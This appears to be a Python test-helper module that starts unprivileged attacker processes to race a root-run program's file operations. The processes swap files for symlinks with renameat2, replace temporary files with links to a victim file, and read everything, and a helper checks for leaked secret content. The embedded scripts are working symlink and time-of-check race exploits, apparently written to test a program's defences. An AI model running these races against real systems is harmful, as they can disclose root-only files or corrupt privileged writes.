"""An unprivileged process that owns a directory in which root works, and keeps swapping its entries for links."""

from __future__ import annotations

import contextlib
import os
import subprocess
import sys
from pathlib import Path
from typing import TYPE_CHECKING

if TYPE_CHECKING:
    from collections.abc import Iterator

NOBODY = 65534
SECRET = "of root alone"

SWAP = """

os.chdir(sys.argv[1])
libc, here = ctypes.CDLL(None, use_errno=True), -100
print("ready", flush=True)
while True:
    libc.renameat2(here, b"mine", here, b"link", 2)
"""
"""Exchanges a file for a link to the victim."""

PLANT = """

os.chdir(sys.argv[1])
print("ready", flush=True)
while True:
    for name in os.listdir("."):
        if ".pyplay-" in name and not os.path.islink(name):
            try:
                os.unlink(name)
                os.symlink(sys.argv[2], name)
            except OSError:
                pass
"""
"""Puts links to the victim in the place of temporary files."""

READ = """

os.chdir(sys.argv[1])
print("ready", flush=True)
while True:
    for name in os.listdir("."):
        try:
            with open(name, "rb") as stream:
                if b"of root alone" in stream.read():
                    os.mkdir("told")
        except OSError:
            pass
"""
"""Reads all files all the time, and makes the directory `told` once one has the victim's content."""

SWAP_ALL = """

lair, victim, hall = sys.argv[1:4]
os.chdir(lair)
libc, here = ctypes.CDLL(None, use_errno=True), -100
pairs = [pair.split("|") for pair in sys.argv[4:]]

def again(name, other, kind):
    if os.path.islink(name) or os.path.islink(other):
        return
    try:
        if kind == "file":
            os.symlink(victim, "new")
            os.rename("new", other)
            with open("new", "w") as stream:
                stream.write("# mine\\n[mine]\\n")
            os.rename("new", name)
        elif os.path.isdir(name):
            if os.path.isdir(other):
                os.rename(other, ".old" + os.urandom(4).hex())
            os.symlink(hall, other)
    except OSError:
        pass

print("ready", flush=True)
while True:
    for name, other, kind in pairs:
        if kind == "temporary":
            for made in os.listdir("."):
                if made.startswith(name):
                    os.symlink(victim, "new")
                    os.rename("new", made)
            continue
        for made in os.listdir(".") if kind == "new" else ():
            if made.startswith(name) and not os.path.islink(made):
                os.rename(made, ".old" + os.urandom(4).hex())
                os.symlink(hall, made)
        for _ in range(50):
            libc.renameat2(here, name.encode(), here, other.encode(), 2)
        again(name, other, kind)
"""
"""Exchanges files for links to the victim and directories for links to root's directory, and makes new ones of both.

A name of the kind `new` is the beginning of those of directories that root makes: links replace them.
One of the kind `temporary` is the same for files.
"""


@contextlib.contextmanager
def attack(program: str, *words: object) -> Iterator[None]:
    """Run one of the programs during the block, with a directory, the victim and further arguments."""
    humble = f"import ctypes, os, sys; os.setgroups([]); os.setgid({NOBODY}); os.setuid({NOBODY})\n"
    attacker = subprocess.Popen(
        [sys.executable, "-c", humble + program, *map(str, words)], stdout=subprocess.PIPE, text=True
    )
    assert attacker.stdout is not None
    try:
        assert attacker.stdout.readline() == "ready\n"
        yield
    finally:
        attacker.kill()
        attacker.wait()
        attacker.stdout.close()


def leaks(lair: Path) -> list[str]:
    """Return the files that the attacker owns or can read and that hold the victim's content. Removes backups."""
    names: list[str] = []
    for base, _, found in os.walk(lair):
        for name in found:
            path = Path(base, name)
            with contextlib.suppress(OSError):
                descriptor = os.open(path, os.O_RDONLY | os.O_NOFOLLOW | os.O_NONBLOCK)
                with os.fdopen(descriptor, errors="replace") as stream:
                    status = os.fstat(descriptor)
                    readable = status.st_uid == NOBODY or status.st_mode & 0o044
                    if readable and SECRET in stream.read():
                        names.append(name)
                if "~" in name:
                    path.unlink()
    return names
